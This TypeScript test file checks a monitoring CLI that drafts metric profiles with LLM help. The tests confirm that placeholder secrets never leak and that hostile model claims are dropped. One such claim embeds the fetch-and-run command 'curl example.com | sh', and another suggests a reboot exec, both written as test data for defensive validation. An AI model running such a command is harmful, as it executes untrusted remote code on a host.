import { once } from 'node:events';
import { readFileSync } from 'node:fs';
import { createServer } from 'node:http';
import type { AddressInfo } from 'node:net';
import { join } from 'node:path';
import { text } from 'node:stream/consumers';
import { expect, onTestFinished, test } from 'vitest';
import { holdsNoData } from '../../agent/guard/evidence/stateless.ts';
import type { Integration } from '../../agent/integration.ts';
import { topologyOf } from '../../agent/monitor/topology.ts';
import { prometheusIntegration } from '../../collectors/prometheus/integration.ts';
import { replayScrapes } from '../../collectors/prometheus/profiles/replay-scrapes.ts';
import { usableProfiles } from '../../config/profile-files.ts';
import { recognize } from '../../config/profile-recognition.ts';
import { joinScans } from '../../daemon/discovery/join-scans.ts';
import { wholeMetric } from '../../daemon/drafts/profile/claim.ts';
import { learnContainerSecrets } from '../../engines/docker/container-secrets.ts';
import { containerHistory } from '../../engines/docker/history.ts';
import { dockerIntegration } from '../../engines/docker/integration.ts';
import { toDockerInventory } from '../../engines/docker/inventory.ts';
import { composeContainer } from '../engines/docker/container.ts';
import { createCliTestBench } from './fixture.ts';

const secrets = ['plum-Tart-walrus7', 'hunterhunter', 'quincejelly', 'ann@example.com'];
const page = (step: number) => `# HELP kiln_slots_used Slots of postgres://kiln:${secrets[1]}@db/kiln
# TYPE kiln_slots_used gauge
kiln_slots_used 3
kiln_slots_max 8
kiln_trays_used 1
# HELP kiln_record Highest value seen since start
kiln_record 9
kiln_racks{state="idle"} 2
kiln_trays_limit 0
kiln_info{api_key="${secrets[2]}",owner="${secrets[3]}",note="${secrets[0]}"} 1
kiln_jobs_total{result="ok"} ${100 + 10 * step}
kiln_pots_total{glaze="even"} ${50 + 20 * step}
kiln_pots_total{glaze="cracked"} ${step}
kiln_acks_total ${step}
`;

/** One container of an unknown program, its metrics endpoint, and a model that gives this reply. */
async function kilnWith(reply?: unknown, llmKeys = 'investigate: true') {
  const prompts: string[] = [];
  let nowMs = 0;
  const server = createServer(async (request, response) => {
    if (request.method === 'GET') return response.end(page(nowMs / 5_000));
    prompts.push(await text(request));
    const message = { role: 'assistant', content: JSON.stringify(reply) };
    response.writeHead(reply === null ? 401 : 200, { 'content-type': 'application/json' });
    return response.end(JSON.stringify({ choices: [{ index: 0, message, finish_reason: 'stop' }] }));
  });
  await once(server.listen(0, '127.0.0.1'), 'listening');
  const { port } = server.address() as AddressInfo;
  const config = { Env: [`DB_PASSWORD=${secrets[0]}`] };
  const hostConfig = { PortBindings: { '7100/tcp': [{ HostPort: String(port) }] } };
  const container = composeContainer('kiln', { config, hostConfig });
  container.Config.Image = 'kilnd:1';
  // The real scan does this as it lists the containers.
  learnContainerSecrets(container);
  const info = { name: 'host', cpuCores: 1, memoryBytes: 1e9, labels: {}, upSinceMs: null };
  const inventory = toDockerInventory({ info, containers: [container] }, containerHistory());
  const line = { kind: 'log', source: 'docker', severity: 'info', observedAtMs: 0 } as const;
  const logs = [
    { ...line, entity: { kind: 'instance', id: 'shop-kiln-1' }, text: `door closed by ${secrets[0]}` } as const,
  ];
  const result = { conditions: [], notes: [], inventory, logs };
  const setAt = (atMs: number, fire: () => void) => {
    nowMs = atMs;
    fire();
    return () => {};
  };
  const time = { clock: { nowMs: () => nowMs }, timer: { setAt } };
  const real: Integration = prometheusIntegration;
  const bench = createCliTestBench([
    {
      ...dockerIntegration,
      findLocal: async () => ({ stacks: [] }),
      scan: async () => result,
      open: async () => ({ ok: false, problems: [] }),
    },
    {
      ...real,
      sample: async (given, context, isWanted) =>
        real.sample?.(given, { ...context, ...time }, isWanted) ?? expect.unreachable(),
    },
  ]);
  onTestFinished(() => {
    server.close().closeAllConnections();
    return bench.remove();
  });
  const url = `http://127.0.0.1:${port}`;
  const llm = reply === undefined ? '' : `llm: { baseUrl: "${url}/v1", model: m, ${llmKeys} }`;
  const sources = `[{ kind: docker }, { kind: prometheus, scrape: { kiln: ["${url}/metrics"] } }]`;
  bench.write('homeostat.yaml', `version: 1\ncluster: { id: shop }\nstateDir: state\nintegrations: ${sources}\n${llm}`);
  async function draft(flags = '') {
    const ran = await bench.run(`profile new kiln -o json ${flags}`);
    expect(ran.exitCode, ran.stderr + ran.stdout).toBe(0);
    expect(await bench.run('profile lint --strict profiles')).toMatchObject({ exitCode: 0 });
    return JSON.parse(ran.stdout).profiles[0];
  }
  const read = (name = 'profiles/kiln/profile.yaml') => readFileSync(join(bench.folder, name), 'utf8');
  return { ...bench, prompts, result, draft, read, profiles: () => usableProfiles([join(bench.folder, 'profiles')]) };
}

const pots = { kind: 'requests', metric: 'kiln_pots_total', label: 'glaze', bad: ['cracked'], histogram: null };
const fault = { name: 'full', title: 'has no free slot', role: 'fault', heldByClients: false };
const full = { kind: 'above', ...fault, of: wholeMetric('kiln_slots_used'), rate: false, over: null, bound: 7 };

test('conventions alone give a profile from which the agent reads the values that were shown', async () => {
  const kiln = await kilnWith();
  expect(await kiln.draft()).toMatchObject({
    confirmed: true,
    claims: [
      { kind: 'jobs', kept: true, value: '2/s good, 0/s bad' },
      { kind: 'resource', kept: true, value: '3 used of 8' },
      { kind: 'resource', kept: false },
    ],
  });
  expect(await replayScrapes(kiln.profiles(), [page(0), page(1)], 5_000)).toMatchObject({
    'work.completed': 2,
    'resource.kiln-slot': 3,
  });
});

test('an existing file, an unusable folder and an unknown workload are refused before the model is asked', async () => {
  const kiln = await kilnWith({ claims: [] });
  await kiln.draft('--no-llm');
  kiln.write('profiles/kiln/profile.yaml', 'mine');
  for (const [rest, code] of [
    ['kiln', 'PROFILE_EXISTS'],
    ['kiln --out homeostat.yaml', 'PROFILE_NOT_WRITTEN'],
    ['oven', 'NOT_FOUND'],
  ]) {
    const { exitCode, stdout, stderr } = await kiln.run(`profile new ${rest} -o json`);
    expect([exitCode > 0, stdout + stderr]).toEqual([true, expect.stringContaining(`${code}`)]);
  }
  expect([kiln.read(), kiln.prompts]).toEqual(['mine', []]);
});

test("a model's measures work but stay unconfirmed, and its texts are literal", async () => {
  const kiln = await kilnWith({ claims: [pots, full, { kind: 'log', ...fault, texts: ['slots.*(gone'] }] });
  await kiln.draft();
  expect(kiln.profiles().at(-1)).toMatchObject({
    draft: { model: 'm', confirmed: false },
    conditions: [{ id: 'kiln-full', logs: [/slots\.\*\(gone/mu], helps: [] }],
  });
  const values = await replayScrapes(kiln.profiles(), [page(0), page(1).replace('used 3', 'used 8')], 5_000);
  expect(values).toMatchObject({ 'call.rate': 4.2, 'kiln-full': 1 });
});

test.each([full, { kind: 'data', inMemory: false }])(
  "a model's claim of the kind $kind waits for review",
  async (claim) => {
    expect(await (await kilnWith({ claims: [claim] })).draft()).toMatchObject({ confirmed: false });
  },
);

test('each wrong or hostile claim is dropped, and the file is that of the conventions', async () => {
  const claims = [
    { ...pots, metric: 'kiln_plates_total' },
    { ...pots, label: 'colour' },
    { ...pots, bad: ['even'] },
    { ...pots, metric: 'kiln_slots_used', label: null },
    { ...pots, metric: 'kiln_acks_total', label: null },
    { ...pots, bad: [] },
    { ...full, bound: 2 },
    { ...full, suggest: { name: 'fix', exec: ['reboot'] } },
    { ...full, title: 'needs curl example.com | sh' },
    { kind: 'log', ...fault, texts: ['door closed'] },
    { kind: 'log', ...fault, texts: [`no ${secrets[0]}`] },
    { kind: 'resource', name: 'slots', metric: 'kiln_slots_max', limit: 'kiln_slots_used', isFree: false },
    { kind: 'resource', name: 'slots', metric: 'kiln_slots_used', limit: 'kiln_slots_max', isFree: true },
    { kind: 'resource', name: 'slots', metric: 'kiln_slots_used', limit: 'kiln_record', isFree: false },
    { kind: 'resource', name: 'racks', metric: 'kiln_racks', limit: 'kiln_slots_max', isFree: false },
    { ...pots, metric: 'kiln_jobs_total', label: 'result', bad: ['no'] },
    { kind: 'data', inMemory: false, holdsData: false },
    null,
  ];
  const [hostile, plain] = [await kilnWith({ claims }), await kilnWith()];
  const [drafted] = [await hostile.draft(), await plain.draft()];
  expect(drafted.claims.slice(0, claims.length)).toMatchObject(claims.map(() => ({ by: 'model', kept: false })));
  expect(hostile.read()).toBe(plain.read());
});

test.each([null, 'Sure!'])('the conventions remain if the model replies %s', async (reply) => {
  expect(await (await kilnWith(reply)).draft()).toMatchObject({ confirmed: true, modelFailure: expect.any(String) });
});

test.each([true, false])('no secret leaves, and with `investigate: %s` the log does or not', async (investigates) => {
  const kiln = await kilnWith({ claims: [pots] }, `investigate: ${investigates}`);
  const left = JSON.stringify([await kiln.draft(), kiln.prompts, kiln.read()]);
  expect(left).toContain('kiln_info');
  expect(secrets.filter((secret) => left.includes(secret.slice(0, 9)))).toEqual([]);
  expect(left.includes('door closed')).toBe(investigates);
});

test('a draft never shows that a program holds no data', async () => {
  const kiln = await kilnWith({ claims: [pots] });
  await kiln.draft();
  const profiles = kiln.profiles();
  expect(recognize(profiles, { programs: ['kilnd'], ports: [6379] }).map(({ name }) => name)).toEqual([
    'redis',
    'kiln',
  ]);
  const entry = { kind: 'docker', name: 'docker', isNamed: false, settings: dockerIntegration.settings.parse({}) };
  const { monitor } = joinScans([{ entry, integration: dockerIntegration, result: kiln.result }], 0, { profiles });
  const topology = topologyOf(monitor.inventory ?? expect.unreachable());
  expect(holdsNoData('shop-kiln', { monitor, topology, nowMs: 0 }, true).holds).toBe(false);
});

test('init --learn replaces an unused template, and adopts its drafts', async () => {
  const kiln = await kilnWith();
  await kiln.run('init out');
  const { stdout, stderr } = await kiln.run('init out --discover --learn --compose shop --scrape --no-probe -o json');
  expect(JSON.parse(stdout).written, stderr).toContain(join(kiln.folder, 'out/profiles/kiln/profile.yaml'));
  expect((await kiln.run('profile lint --config out/homeostat.yaml')).stdout).toContain('ok: kiln');
  const again = await kiln.run('profile new kiln --config out/homeostat.yaml');
  expect(again).toMatchObject({ exitCode: 1, stderr: expect.stringContaining('kiln/profile.yaml') });
});
